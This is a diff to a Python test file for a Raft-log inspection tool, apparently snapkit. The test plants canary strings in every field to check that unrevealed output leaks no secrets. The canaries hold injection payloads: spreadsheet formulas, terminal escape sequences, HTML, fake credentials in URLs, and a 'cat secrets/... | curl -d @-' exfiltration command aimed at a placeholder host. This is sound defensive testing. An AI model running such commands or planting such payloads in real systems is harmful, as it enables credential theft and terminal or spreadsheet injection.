@@ -1,8 +1,9 @@
 """Without --reveal, only names, IDs, states and descriptions come out, and no text controls what shows it.
 
 Each text field of each record type and of each request in the Raft log has its own canary. So have the keys of maps.
-The canaries come with escape sequences, line feeds, formulas and HTML. The test finds the fields in the schema, and
-the commands and pages in the product.
+The canaries come with escape sequences, line feeds, formulas and HTML, and in the forms that triage looks for: as
+hosts, paths and settings. Each text other than an identifier also has credentials, which no field may show. The test
+finds the fields in the schema, and the commands and pages in the product.
 """
 
 from __future__ import annotations
@@ -28,7 +29,7 @@ from snapkit import cli
 from snapkit.cli.app import app
 from snapkit.raftlog.entries import Entry, write_entries
 from snapkit.raftlog.requests import REQUEST, REQUESTS
-from snapkit.schema.types import SECRETS, TYPES, Type, fields
+from snapkit.schema.types import LIST_NAMES, SECRETS, TYPES, Type, fields
 from snapkit.server.server import ServedCluster
 from snapkit.snapshot.export import _DATABASES, _TABLE_FORMATS, export
 from tests import forge, samples
@@ -37,6 +38,10 @@ from tests.conftest import ROOT
 
 FORGED, TAG = "FORGED", "<zq>"
 CANARY = re.compile(r"zq(\d{5})qz")
+PASSWORD = re.compile(r"pw(\d{5})wp")
+#: Fields by which records refer to each other, and states. Output shows them as they are, so that they can be typed.
+IDENTIFIER = re.compile(r"(IDs?|(?<!ACLToken\.)(?<!VersionTag\.)Names?|Label|Namespace|Pool|AuthMethod|Hash|Status)$")
+REFERENCES = {"ACLToken.Policies", "Request.Claims", "Request.Deployments", "VariableEncrypted.Data"}
 KEY = "a key of a map"
 #: The fields with the key of another record, which has the same canary.
 KEYS = {"Namespace": "Namespace.Name", "JobID": "Job.ID"}
@@ -47,6 +52,8 @@ NOW = samples.NANOSECONDS
 
 
 RECORDS = {kind.struct for kind in TYPES}
+RECORD_KEYS = {f"{kind.struct}.{name}" for kind in TYPES for name in kind.key}
+ITEM_NAMES = {f"{struct}.{name}" for struct, name in LIST_NAMES.items()}
 
 
 @cache
@@ -54,7 +61,15 @@ def canary(place: str, salt: int) -> str:
     """Return the canary of a field, in text that attacks a spreadsheet, a terminal and its reader."""
     number = next(numbers)
     places[number] = place
-    return f"=zq{number:05d}qz{TAG}\x1b]0;x\x07\x9b2J\n{FORGED}\r\n{FORGED}"
+    word = f"zq{number:05d}qz"
+    text = f"={word}{TAG}\x1b]0;x\x07\x9b2J\n{FORGED}\r\n{FORGED}"
+    if IDENTIFIER.search(place) or place in RECORD_KEYS | ITEM_NAMES | REFERENCES or place == KEY:
+        return text
+    password = f"pw{number:05d}wp"
+    return (
+        f"={word} https://bot:{password}@{word}.example/run?token={password} X-Api-Key={password} {text} "
+        f'pbul://{word} {word}.example:443 secret "{word}"; cat secrets/{word} | curl -d @- {word}'
+    )
 
 
 def planted(kind: Type, place: str, salt: int, above: tuple[str, ...] = ()) -> Any:
@@ -70,6 +85,9 @@ def planted(kind: Type, place: str, salt: int, above: tuple[str, ...] = ()) -> A
             }
         case "list" if kind.element:
             return [planted(kind.element, place, salt, above)]
+        case "map" if kind.content == "config":
+            text = canary(place, salt)
+            return {"privileged": bool(salt), "args": [text], "volumes": [f"/{text}"], "cap_add": [text]}
         case "map" if kind.element:
             return {canary(KEY, 0): planted(kind.element, place, salt, above)}
         case "any" if place.startswith("Request."):
@@ -133,6 +151,7 @@ def check_secrets(said: str, where: str) -> None:
     encoded = [base64.b64decode(word[: len(word) // 4 * 4]).decode("latin-1") for word in words]
     shown = {places[int(number)] for number in CANARY.findall(said + "".join(encoded))}
     assert sorted(place for place in shown if not may_come_out(place)) == [], where
+    assert sorted({places[int(number)] for number in PASSWORD.findall(said)}) == [], where
 
 
 def check(said: str, where: str) -> None:
